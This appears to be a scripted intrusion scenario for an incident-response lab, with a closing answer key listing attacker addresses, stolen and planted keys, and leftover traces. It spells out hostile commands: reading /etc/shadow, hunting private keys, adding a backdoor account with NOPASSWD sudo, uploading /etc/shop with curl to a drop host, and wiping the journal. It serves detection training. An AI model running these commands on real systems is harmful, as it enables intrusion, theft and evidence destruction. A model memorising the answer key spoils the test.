# A stranger uses Ann's key on web-2 while she works there, goes on to app-1 with the deploy key, and wipes the journal of web-2.
FROM=203.0.113.77 DROP=203.0.113.78
on web-2 'install -m600 -o deploy /dev/stdin /home/deploy/.ssh/id_ed25519' <"$LAB/keys/deploy"
new_key stranger monitor@shop
server $FROM
server $DROP

entry web-2 $FROM
reached web-2 app-1
exposed "$(fingerprint ann)" ann@shop /home/ann/.ssh/authorized_keys
exposed /home/deploy/.ssh/id_ed25519 "$(fingerprint deploy)"
exposed /etc/shadow
exposed /etc/shop/app.env

sits ann web-2
works 'sudo nginx -t'
step web-2 ann yes "$FROM" "logs in from $FROM with Ann's key (wtmp keeps it)"
session web-2 "\bann\b|deploy|$FROM"
login by_key $FROM ann ann web-2 -tt
typed id
works 'sudo tail -n 5 /var/log/nginx/error.log'
step web-2 ann untimed /etc/shadow "reads /etc/shadow"
typed 'sudo cat /etc/shadow'
step web-2 ann untimed 'find /home' "looks for private keys"
typed "sudo find /home -name 'id_*'"
works 'echo "Open on Sunday" | sudo tee /var/www/html/hours.html'
step app-1 deploy yes "web-2|${IP[web-2]}" "logs in from web-2 with the deploy key"
session app-1 "deploy|sysmon|${IP[web-2]}|$DROP|app\.env|/etc/(passwd|g?shadow|group|sub.id)"
typed 'sudo -u deploy ssh -o StrictHostKeyChecking=no app-1'
leaves
sits ann app-1
works 'sudo systemctl status cron --no-pager'
step app-1 deploy yes 'useradd|new user|/etc/passwd' "makes the account sysmon"
typed 'sudo useradd -m -s /bin/bash sysmon'
step app-1 deploy yes 'sysmon/\.ssh|monitor@shop' "gives it a key"
typed "echo '$(cat "$LAB/keys/stranger.pub")' | sudo install -D -m644 /dev/stdin /home/sysmon/.ssh/authorized_keys"
works 'sudo du -sh /var/backups'
step app-1 deploy yes 'sudoers\.d/sysmon' "gives it sudo"
typed "echo 'sysmon ALL=(ALL) NOPASSWD: ALL' | sudo tee /etc/sudoers.d/sysmon"
step app-1 deploy yes '/etc/shop' "packs /etc/shop, which has the payment token"
typed 'sudo tar cz /etc/shop >/tmp/.c.tgz'
step app-1 deploy untimed "curl.*$DROP" "sends it to $DROP:8080"
typed "curl -s -H Expect: -T /tmp/.c.tgz http://$DROP:8080/c; rm /tmp/.c.tgz"
alert app-1 "Upload from an application server to an unknown address"
typed exit
step web-2 ann untimed 'rm .*journal|journal\b.{0,40}(wipe|delet|remov|gap|begins|starts|missing)' "wipes the journal, and logs out"
typed "sudo sh -c 'rm /var/log/journal/*/*; systemctl restart systemd-journald'"
logout
leaves

their_addresses $FROM $DROP
stolen_key ann ann "${HOSTS[@]}"
stolen_key deploy deploy web-1 web-2 app-1
planted_key stranger sysmon app-1 /home/sysmon/.ssh/authorized_keys or file /home/sysmon/.ssh/authorized_keys or account sysmon
left app-1 file /home/sysmon/
left app-1 file /etc/sudoers.d/sysmon
for file in /etc/{passwd,shadow,group,gshadow,subuid,subgid}; do left app-1 line "$file" sysmon:; done
left web-2 file /home/deploy/.ssh/known_hosts
# No account of web-2 has a password, so its /etc/shadow opens nothing.
way app-1 manual "the payment token in /etc/shop/app.env"
keeps "Ann's page" serves web-2 /hours.html
